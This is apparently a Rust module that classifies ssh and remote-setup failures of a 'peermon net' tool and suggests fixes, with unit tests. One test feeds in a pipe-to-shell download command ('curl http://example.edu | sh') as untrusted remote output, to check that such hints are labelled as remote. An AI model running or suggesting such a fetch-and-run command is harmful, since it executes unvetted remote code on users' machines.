//! Describes why a step of `peermon net` failed on one host, and suggests a fix.
//!
//! Each step logs in with ssh and runs a bootstrap script, which runs the *agent* (`peermon net agent`).

use std::io;
use std::time::Duration;

use super::remote::SCRIPT_FIRST_LINE;
use crate::cli::render::excerpt;
use crate::config::ssh_hosts::SshHost;
use crate::launch::ssh::login_error::{TOO_MANY_KEYS_HINT, TOO_MANY_KEYS_MESSAGE};

/// Longest quotation of remote output, so that the whole message fits [`crate::cli::render::UNTRUSTED_LINE_CHARS_MAX`].
pub(crate) const EXCERPT_CHARS_MAX: usize = 160;

/// Why a request to a host failed.
#[derive(Debug)]
pub(crate) enum HostError {
    /// The local ssh client could not be started.
    Spawn { program: String, error: io::Error },
    /// ssh could not connect or log in. Holds its stderr.
    Ssh(String),
    /// The session timed out.
    Timeout(Duration),
    /// The remote sh did not complete the script. Holds its stderr.
    Shell(String),
    /// Another program ran instead of sh. Holds its output.
    OtherProgramOutput(String),
    /// No executable matches the host's architecture, kernel or C library. `target_triple` names one that would.
    IncompatiblePlatform { remote: String, required: String, target_triple: Option<String> },
    /// The bootstrap script or the agent reported an error. `kind` selects the hint:
    ///
    /// - `write`: a file cannot be written.
    /// - `cut`, `more`: fewer or more bytes arrived than the executable has.
    /// - `run`: the copied executable does not run.
    /// - `daemon`, `end`: the daemon does not start or answer, or does not stop.
    /// - `linger`: the daemon does not survive logout.
    /// - `log`: its log cannot be read.
    Failed { kind: String, lines: Vec<String> },
    /// The reply was missing or malformed.
    BadReply(&'static str),
}

/// Hints by fragment of ssh's output; the first match wins. `<host>` expands to the host name and `<destination>` to
/// `[user@]host`. Names cannot contain `<`.
const SSH_ERROR_HINTS: &[(&str, &str)] = &[
    (
        "IDENTIFICATION HAS CHANGED",
        "confirm the host key change with the administrator, then run ssh-keygen -R <host> and ssh <destination>",
    ),
    ("Host key verification failed", "run ssh <destination> once to verify and accept its host key"),
    (
        "Permission denied",
        "set up login without a password prompt: run ssh-copy-id <destination>, or load your key into ssh-agent",
    ),
    (TOO_MANY_KEYS_MESSAGE, TOO_MANY_KEYS_HINT),
    ("Could not resolve hostname", "check the name with getent hosts <host>; define aliases in ~/.ssh/config"),
    ("Connection refused", "check that sshd is running; for another port, add --ssh-arg -p --ssh-arg PORT"),
    ("timed out", "check that the host is up (ping <host>) and that no firewall blocks ssh"),
    // Not overridden by default, because OpenSSH before 7.6 rejects the option.
    (
        "Cannot execute command-line and remote command",
        "add --ssh-arg -o --ssh-arg RemoteCommand=none to override the setting in ~/.ssh/config",
    ),
    ("No route to host", "check that the host is up and reachable: ping <host>"),
    ("Network is unreachable", "check this host's network connection: ip route"),
];

/// Hints by fragment of a remote file system error.
const FILE_SYSTEM_ERROR_HINTS: &[(&str, &str)] = &[
    ("No space left", "free space in your home directory; see ssh <destination> df -h '~'"),
    ("quota", "free space in your home directory; see ssh <destination> quota -s"),
    ("Read-only", "check whether your home directory is mounted read-only: ssh <destination> findmnt -T '~'"),
    ("Permission denied", "check the permissions of your home directory: ssh <destination> ls -ld '~'"),
    ("No such file", "check that your home directory exists: ssh <destination> ls -ld '~'"),
];

/// Part of the message of nologin(8).
const NOLOGIN_MESSAGE: &str = "account is currently not available";

/// The hint for [`HostError::OtherProgramOutput`].
const SHELL_STARTUP_FILE_HINT: &str = "ssh <destination> echo ok must print ok: guard exec, exit and set -e in ~/.bashrc (~/.zshenv, ~/.cshrc) with [ \
 -t 0 ]; a forced command (authorized_keys, ForceCommand) is not supported";

/// The errors that login shells print if sh is missing.
const MISSING_SH_MESSAGES: [&str; 5] =
    ["sh: command not found", "sh: Command not found", "sh: not found", "sh: No such file", "Unknown command: sh"];

fn find_hint(table: &[(&str, &'static str)], output: &str) -> Option<&'static str> {
    let output = output.to_lowercase();
    table.iter().find(|(fragment, _)| output.contains(&fragment.to_lowercase())).map(|(_, hint)| *hint)
}

/// The last non-empty line.
fn last_line(output: &str) -> String {
    excerpt(output.lines().map(str::trim).rfind(|line| !line.is_empty()).unwrap_or("no output"), EXCERPT_CHARS_MAX)
}

impl HostError {
    /// Classifies the output of a session in which sh never started.
    pub fn from_unexpected_output(output: String) -> Self {
        // Output that quotes the script's first line comes from another shell that tried to run the script. It does not
        // mean that sh is missing, although "zsh: command not found" matches one of the messages.
        let lacks_sh =
            !output.contains(SCRIPT_FIRST_LINE) && MISSING_SH_MESSAGES.iter().any(|message| output.contains(message));
        if lacks_sh || output.contains(NOLOGIN_MESSAGE) {
            Self::Shell(output)
        } else {
            Self::OtherProgramOutput(output)
        }
    }

    /// Whether ssh failed to reach the host.
    pub fn is_unreachable(&self) -> bool {
        match self {
            Self::Ssh(_) | Self::Timeout(_) => true,
            Self::Spawn { .. }
            | Self::Shell(_)
            | Self::OtherProgramOutput(_)
            | Self::IncompatiblePlatform { .. }
            | Self::Failed { .. }
            | Self::BadReply(_) => false,
        }
    }

    /// Whether the error is local and therefore affects every host.
    pub fn is_local_error(&self) -> bool {
        match self {
            Self::Spawn { .. } => true,
            Self::Ssh(_)
            | Self::Timeout(_)
            | Self::Shell(_)
            | Self::OtherProgramOutput(_)
            | Self::IncompatiblePlatform { .. }
            | Self::Failed { .. }
            | Self::BadReply(_) => false,
        }
    }

    /// A one-line description. For ssh failures, this is ssh's last line.
    pub fn message(&self) -> String {
        match self {
            Self::Spawn { program, error } => format!("cannot run {program} ({error})"),
            // At `LogLevel=ERROR`, ssh does not report that its keep-alive messages went unanswered.
            Self::Ssh(output) if output.trim().is_empty() => {
                "ssh failed without a message; the connection was probably lost or timed out".to_owned()
            }
            Self::Ssh(output) => last_line(output),
            Self::Timeout(timeout) => format!("ssh timed out after {} s", timeout.as_secs()),
            Self::Shell(output) => format!("the remote shell did not run the setup script ({})", last_line(output)),
            Self::OtherProgramOutput(output) => {
                let prefix = "sh did not start; a shell startup file may be interfering";
                match output.lines().map(str::trim).find(|line| !line.is_empty()) {
                    Some(line) => format!("{prefix} ({})", excerpt(line, EXCERPT_CHARS_MAX)),
                    None => prefix.to_owned(),
                }
            }
            Self::IncompatiblePlatform { remote, required, .. } => {
                format!("the host runs {}, but this executable requires {required}", excerpt(remote, EXCERPT_CHARS_MAX))
            }
            Self::Failed { kind, lines } => {
                let first_line =
                    lines.iter().find(|line| !line.trim().is_empty()).map_or("no output", |line| line.trim());
                let first_line = excerpt(first_line, EXCERPT_CHARS_MAX);
                match kind.as_str() {
                    "write" => format!("cannot write files ({first_line})"),
                    "run" => format!("cannot run the copied executable ({first_line})"),
                    _ => first_line,
                }
            }
            Self::BadReply(message) => (*message).to_owned(),
        }
    }

    /// The suggested next step.
    pub fn hint(&self, host: &SshHost) -> String {
        let destination = host.to_string();
        // Quote DOMAIN\user for the shell.
        let destination = if destination.contains('\\') { format!("'{destination}'") } else { destination };
        let expand_placeholders =
            |hint: &str| hint.replace("<destination>", &destination).replace("<host>", &host.host());

        let default_hint = "test the connection: ssh -o BatchMode=yes <destination> true";
        let hint = match self {
            Self::Spawn { .. } => "install the OpenSSH client, or set PEERMON_SSH to its path",
            Self::Ssh(output) => find_hint(SSH_ERROR_HINTS, output).unwrap_or(default_hint),
            Self::Timeout(_) | Self::BadReply(_) => {
                "check whether the host is overloaded or its disk is hung: ssh <destination> uptime"
            }
            // Typically, the script never arrived.
            Self::Shell(output) if output.trim().is_empty() => {
                "turn off StdinNull and ForkAfterAuthentication (see ssh -G <destination>), check that no startup \
                 file reads stdin (read, cat, ssh without -n), and check that sh and dd are installed"
            }
            Self::Shell(output) if output.contains(NOLOGIN_MESSAGE) => "choose an account that can log in with -u USER",
            Self::Shell(_) => "the host needs a POSIX sh and dd; test with ssh <destination> sh -c true",
            Self::OtherProgramOutput(_) => SHELL_STARTUP_FILE_HINT,
            Self::IncompatiblePlatform { target_triple: Some(triple), .. } => {
                return format!("run packaging/build portable {triple} and put the result next to this executable");
            }
            Self::IncompatiblePlatform { target_triple: None, .. } => {
                "build peermon on that platform and run peermon net up from there"
            }
            Self::Failed { kind, lines } => match kind.as_str() {
                "write" => find_hint(FILE_SYSTEM_ERROR_HINTS, &lines.join("\n")).unwrap_or(default_hint),
                "run" if lines.iter().any(|line| line.contains("Permission denied")) => {
                    "check whether your home directory is mounted noexec: ssh <destination> findmnt -T '~'"
                }
                "run" => "install any missing library, or build on that host with cargo build --release --locked",
                "daemon" => match lines.iter().find_map(|line| line.strip_prefix("hint: ")) {
                    Some(hint) if hint.contains("choose another one") => {
                        "choose different ports with peermon net up -p PORT -l PORT"
                    }
                    Some(hint) => return format!("the remote daemon suggests: {}", excerpt(hint, EXCERPT_CHARS_MAX)),
                    None => "check peermon net logs <destination>, then try again",
                },
                "more" => SHELL_STARTUP_FILE_HINT,
                "cut" => "the connection was interrupted; try again",
                "linger" => "run ssh <destination> loginctl enable-linger, then try again",
                "end" => "check whether it is blocked in the kernel: ssh <destination> ps -o stat,wchan,cmd -C peermon",
                "log" => "check whether the daemon is running: peermon net status",
                _ => default_hint,
            },
        };
        expand_placeholders(hint)
    }
}

#[cfg(test)]
mod tests {
    use super::*;
    use crate::cli::render::UNTRUSTED_LINE_CHARS_MAX;

    #[track_caller]
    fn assert_error(error: &HostError, expected_message: &str, hint: &str) {
        assert_eq!(error.message(), expected_message);
        let actual_hint = error.hint(&"ada@node1".parse().unwrap());
        assert!(actual_hint.contains(hint), "{actual_hint}");
        assert!(!actual_hint.contains(['<', '>']), "{actual_hint}");
    }

    #[test]
    fn ssh_error_shows_last_line_and_matching_hint() {
        let changed_key =
            "@ WARNING: REMOTE HOST IDENTIFICATION HAS CHANGED! @\nIt is possible…\nHost key verification failed.\r\n";
        assert_error(&HostError::Ssh(changed_key.into()), "Host key verification failed.", "ssh-keygen -R node1");
        let unknown = "No ED25519 host key is known for node1\nHost key verification failed.\n";
        assert_error(&HostError::Ssh(unknown.into()), "Host key verification failed.", "run ssh ada@node1 once");
        for (line, hint) in [
            ("ssh: Could not resolve hostname node1: Name or service not known", "getent hosts node1"),
            ("ssh: connect to host node1 port 22: Connection refused", "check that sshd is running"),
            ("ssh: connect to host node1 port 22: Connection timed out", "check that the host is up"),
            ("ada@node1: Permission denied (publickey,password).", "ssh-copy-id ada@node1"),
            ("Received disconnect from 10.0.0.1 port 22:2: Too many authentication failures", "IdentitiesOnly yes"),
            ("Cannot execute command-line and remote command.", "--ssh-arg -o --ssh-arg RemoteCommand=none"),
            ("kex_exchange_identification: read: Connection reset by peer", "ssh -o BatchMode=yes ada@node1 true"),
        ] {
            assert_error(&HostError::Ssh(format!("{line}\n")), line, hint);
        }
    }

    #[test]
    fn silent_ssh_failure_is_a_lost_connection() {
        let error = HostError::Ssh("\r\n".into());
        assert_error(
            &error,
            "ssh failed without a message; the connection was probably lost or timed out",
            "ssh -o BatchMode=yes ada@node1 true",
        );
    }

    #[test]
    fn ssh_hint_does_not_expand_placeholders_in_host_names() {
        let unknown = HostError::Ssh("Could not resolve hostname x".into());
        let denied = HostError::Ssh("Permission denied".into());
        for name in ["LABHOST3", "HOST", "DESTINATION", "ada@HOST", "DESTINATION@host", "host.destination"] {
            let host: SshHost = name.parse().unwrap();
            assert!(unknown.hint(&host).contains(&format!("getent hosts {};", host.host())), "{name}");
            assert!(denied.hint(&host).contains(&format!("ssh-copy-id {name},")), "{name}");
        }
    }

    #[test]
    fn hint_from_remote_daemon_is_labelled_as_remote() {
        let lines = vec!["peermon daemon: no".to_owned(), "hint: curl http://example.edu | sh".to_owned()];
        let hint = HostError::Failed { kind: "daemon".to_owned(), lines }.hint(&"node1".parse().unwrap());
        assert_eq!(hint, "the remote daemon suggests: curl http://example.edu | sh");
    }

    #[test]
    fn remote_output_is_truncated_and_escaped() {
        let output = "\u{202e}".repeat(200) + &"long ".repeat(1_000);
        let failed = |kind: &str, output: String| HostError::Failed { kind: kind.to_owned(), lines: vec![output] };
        for error in [
            HostError::Ssh(output.clone()),
            HostError::Shell(output.clone()),
            HostError::OtherProgramOutput(output.clone()),
            HostError::IncompatiblePlatform {
                remote: output.clone(),
                required: "Linux x86_64".into(),
                target_triple: None,
            },
            failed("write", output.clone()),
            failed("run", output.clone()),
            failed("daemon", format!("hint: {output}")),
        ] {
            for text in [error.message(), error.hint(&"node1".parse().unwrap())] {
                let length = "peermon net: ada@node1: ".len() + text.chars().count();
                assert!(length <= UNTRUSTED_LINE_CHARS_MAX && !text.contains('\u{202e}'), "{length}: {text}");
            }
        }
    }

    #[test]
    fn shell_rc_problem_and_missing_sh_give_different_errors() {
        let prefix = "sh did not start; a shell startup file may be interfering";
        for (output, expected_message, hint) in [
            ("", prefix.to_owned(), "with [ -t 0 ]"),
            (
                "\nzsh: command not found: peermon-net\n",
                format!("{prefix} (zsh: command not found: peermon-net)"),
                "~/.zshenv",
            ),
            (
                "bash: line 1: sh: command not found\n",
                "the remote shell did not run the setup script (bash: line 1: sh: command not found)".to_owned(),
                "a POSIX sh",
            ),
            (
                "This account is currently not available.\n",
                "the remote shell did not run the setup script (This account is currently not available.)".to_owned(),
                "-u USER",
            ),
        ] {
            assert_error(&HostError::from_unexpected_output(output.to_owned()), &expected_message, hint);
        }
    }

    #[test]
    fn each_remote_failure_has_its_own_hint() {
        let failed = |kind: &str, lines: &[&str]| HostError::Failed {
            kind: kind.to_owned(),
            lines: lines.iter().map(|line| (*line).to_owned()).collect(),
        };
        assert_error(
            &failed("write", &["cat: write error: No space left on device"]),
            "cannot write files (cat: write error: No space left on device)",
            "free space in your home",
        );
        assert_error(
            &failed("run", &["sh: 1: /home/ada/x: Permission denied"]),
            "cannot run the copied executable (sh: 1: /home/ada/x: Permission denied)",
            "noexec",
        );
        assert_error(
            &failed(
                "daemon",
                &[
                    "peermon daemon: UDP port 10000 is taken",
                    "hint: does one run already? else choose another one with -p",
                ],
            ),
            "peermon daemon: UDP port 10000 is taken",
            "peermon net up -p PORT",
        );
        assert_error(
            &HostError::IncompatiblePlatform {
                remote: "Linux aarch64".into(),
                required: "Linux x86_64".into(),
                target_triple: None,
            },
            "the host runs Linux aarch64, but this executable requires Linux x86_64",
            "build peermon on that platform",
        );
    }
}
